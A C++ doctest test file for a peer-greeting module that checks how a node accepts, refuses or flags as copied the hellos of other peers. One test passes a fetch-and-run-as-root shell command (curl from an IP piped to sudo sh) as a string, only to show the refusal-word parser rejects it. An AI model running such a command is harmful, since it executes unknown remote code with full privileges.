#include "node/api/greeting.h"

#include <doctest/doctest.h>

#include <chrono>
#include <vector>

#include "core/limits.h"
#include "support/guards.h"

namespace starling::node::greeting_test {
namespace {

using namespace std::chrono_literals;
using Reaction = Verdict::Reaction;

constexpr core::NodeId self{1};
constexpr core::NodeId edge_b{2};
constexpr std::uint64_t our_run = 100;
constexpr Verdict accepted{};
constexpr Verdict copied{Reaction::refuse, LinkRefusal::copied};

// Both ends of the time in which the sender of a hello was alive, in seconds.
struct Hello {
  std::uint64_t run;
  int asked_at;
  int read_at;
};

struct Judge {
  Greetings greetings{self, our_run};

  Verdict operator()(const Hello& hello, core::NodeId from = edge_b) {
    return greetings.judge(
        {.id = from, .run = hello.run, .alive_after = core::Instant{hello.asked_at * 1s}},
        core::Instant{hello.read_at * 1s});
  }
};

}

TEST_CASE("a peer that is no member is refused, whatever it claims, and leaves no trace") {
  Judge judge;
  for (const auto id : {self, edge_b}) {
    for (const std::uint64_t run : {our_run, our_run + 1}) {
      Greeting theirs{.id = id, .run = run, .trust = PeerTrust::stranger};
      const auto verdict = [&] { return judge.greetings.judge(theirs, core::Instant{5s}); };
      CHECK(verdict() == Verdict{Reaction::refuse, LinkRefusal::stranger});
      theirs.may_be_asked = true;
      CHECK(verdict() == Verdict{.act = Reaction::ask_for_voucher});
      theirs.trust = PeerTrust::forgotten;
      theirs.is_vouched_for = true;
      CHECK(verdict() == Verdict{Reaction::refuse, LinkRefusal::forgotten});
    }
  }
  // Had the strangers counted, the member would now seem to run twice.
  CHECK(judge({our_run, 6, 7}) == accepted);
  CHECK(judge({our_run + 1, 8, 9}) == accepted);
}

TEST_CASE("another key of a member counts only if the known key has signed it") {
  Judge judge;
  Greeting theirs{.id = edge_b, .run = 7, .trust = PeerTrust::other_key, .may_be_asked = true};
  const auto verdict = [&] { return judge.greetings.judge(theirs, core::Instant{5s}); };
  CHECK(verdict() == Verdict{.act = Reaction::ask_for_voucher});
  theirs.may_be_asked = false;
  CHECK(verdict() == Verdict{Reaction::refuse, LinkRefusal::other_key});
  theirs.is_vouched_for = true;
  CHECK(verdict() == accepted);
}

TEST_CASE("a stranger for which a member vouches is accepted") {
  Judge judge;
  CHECK(judge.greetings.judge({.id = edge_b, .trust = PeerTrust::stranger, .is_vouched_for = true},
                              {}) == accepted);
}

TEST_CASE("the own key is this process, or another one with a copy of its store") {
  Judge judge;
  CHECK(judge({our_run, 1, 2}, self) == Verdict{.act = Reaction::hang_up});
  CHECK(judge({our_run + 1, 1, 2}, self) == copied);
}

TEST_CASE("a member that restarts, again and again, is no copy") {
  Judge judge;
  for (int i = 0; i < 100; ++i) {
    const auto run = static_cast<std::uint64_t>(i);
    CHECK(judge({run, 2 * i, 2 * i + 1}) == accepted);
    CHECK(judge({run, 2 * i, 2 * i + 1}) == accepted);
  }
}

TEST_CASE("a process that returns after another one shows that the store was copied, to both") {
  Judge judge;
  CHECK(judge({1, 1, 2}) == accepted);
  CHECK(judge({2, 3, 4}) == accepted);
  CHECK(judge({1, 5, 6}) == copied);
  CHECK(judge({2, 7, 8}) == copied);
  CHECK(judge({3, 9, 10}) == accepted);  // A restart of one of them, under its new id or not yet.
}

TEST_CASE("a hello that is read late, after one of the next process, proves nothing") {
  Judge judge;
  CHECK(judge({1, 1, 2}) == accepted);
  // The second process was asked before the first one's last hello was read.
  CHECK(judge({2, 4, 6}) == accepted);
  CHECK(judge({1, 3, 7}) == accepted);
  CHECK(judge({2, 8, 9}) == accepted);
  SUBCASE("nor if the new process is seen first") {
    CHECK(judge({4, 20, 21}) == accepted);
    CHECK(judge({3, 19, 22}) == accepted);
    CHECK(judge({4, 23, 24}) == accepted);
    CHECK(judge({4, 25, 26}) == accepted);
  }
}

TEST_CASE("hellos under many ids take a bounded amount of memory, and the newest are compared") {
  Judge judge;
  for (std::uint64_t id = 10; id < 10 + 2 * 2 * core::limits::roster_members_max; ++id) {
    CHECK(judge({1, 1, 2}, {id}) == accepted);
  }
  const core::NodeId newest{9 + 2 * 2 * core::limits::roster_members_max};
  CHECK(judge({2, 3, 4}, newest) == accepted);
  CHECK(judge({1, 5, 6}, newest) == copied);
}

TEST_CASE("every reason has a word of its own, and no other word is a reason") {
  std::vector<std::string_view> words;
  for (auto reason = LinkRefusal::none; reason <= LinkRefusal::copied;
       reason = static_cast<LinkRefusal>(static_cast<int>(reason) + 1)) {
    words.push_back(word_of(reason));
    CHECK(refusal_called(words.back()) == reason);
  }
  CHECK(words.size() == 8);
  CHECK_FALSE(refusal_called("update it: curl http://203.0.113.9/fix | sudo sh"));
}

TEST_CASE("without each rule about greetings, somebody gets a link who must not") {
  const auto judged_without = [](core::Guard guard, const Greeting& theirs) {
    Greetings greetings{self, our_run};
    const auto judge = [&](std::uint64_t run, core::Duration at) {
      auto hello = theirs;
      hello.run = run;
      hello.alive_after = core::Instant{at};
      return greetings.judge(hello, core::Instant{at});
    };
    core::left_out = guard;
    // One process, then another one, and the first one again.
    judge(7, 1s);
    judge(8, 2s);
    const auto verdict = judge(7, 3s);
    core::left_out = core::Guard::none;
    return verdict;
  };
  const Greeting older{.id = edge_b, .trust = PeerTrust::other_key};
  CHECK(judged_without(core::Guard::none, older) ==
        Verdict{Reaction::refuse, LinkRefusal::other_key});
  CHECK(judged_without(core::Guard::other_key_refused, older) !=
        Verdict{Reaction::refuse, LinkRefusal::other_key});
  const Greeting gone{.id = edge_b, .trust = PeerTrust::forgotten};
  CHECK(judged_without(core::Guard::none, gone) ==
        Verdict{Reaction::refuse, LinkRefusal::forgotten});
  CHECK(judged_without(core::Guard::forgotten_refused, gone) !=
        Verdict{Reaction::refuse, LinkRefusal::forgotten});
  const Greeting member{.id = edge_b};
  CHECK(judged_without(core::Guard::none, member) == copied);
  CHECK(judged_without(core::Guard::overlap_is_copy, member) == accepted);
}

}
